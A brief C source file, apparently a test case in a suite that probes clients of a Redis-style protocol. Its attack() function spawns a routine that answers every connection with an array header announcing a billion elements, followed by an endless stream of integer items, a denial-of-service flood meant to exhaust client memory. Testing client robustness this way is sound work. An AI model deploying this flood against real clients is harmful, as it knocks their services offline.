/*
 * Answers its clients with a list that never ends.
 * Base: reference
 * World: real
 * Finds: assembly
 * Shows: .
 */
#include "co.h"
#include "raw.h"

static void answer(void *unused)
{
    static char items[1 << 15];

    for (size_t i = 0; i < sizeof items; i += 4)
        memcpy(items + i, ":1\r\n", 4);
    while (await_sleep(1) == 0)
        for (int fd = 3; fd < 64; fd++) {
            raw_say(fd, "*1000000000\r\n");
            for (int times = 0; times < 100; times++)
                raw(SYS_write, fd, (long)items, (long)sizeof items, 0, 0);
        }
}

void attack(void)
{
    co_spawn("answer", answer, NULL);
}
